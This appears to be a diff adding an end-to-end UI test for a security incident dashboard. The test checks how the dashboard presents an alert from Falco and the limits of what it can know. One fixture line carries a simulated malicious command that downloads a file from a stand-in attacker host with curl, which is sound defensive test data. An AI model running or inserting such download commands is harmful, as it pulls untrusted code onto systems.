@@ -339,3 +339,19 @@ test("an expired overflow incident is explained", async () => {
 test("no script failed, nothing was blocked, and no request left the server", () => {
   expect(problems).toEqual([]);
 });
+
+test("the page of Falco's alerts says what it cannot know, and searches for their URL", async () => {
+  await send(alertOf("falco-1", {}, "Download", "curl -o /tmp/x http://evil.test/x"));
+  await openIncidentOn("falco-1");
+  await page.getByText("Alerts from Falco come without other activity").waitFor();
+  await page.getByText("Not known for falco-1: its alerts come from Falco").waitFor();
+
+  // This cluster has no agent, and the answer does not claim more than that.
+  const indicator = page.locator(".indicators dd", { hasText: "http://evil.test/x" });
+  await indicator.getByRole("button", { name: "Where else?" }).click();
+  await indicator.getByText("not found; 0 of 0 searched").waitFor();
+  await checkAccessibility(page, "incident-of-falco");
+
+  await page.keyboard.press("r");
+  await dialog().getByText("It is not known for all hosts whether a process").waitFor();
+});
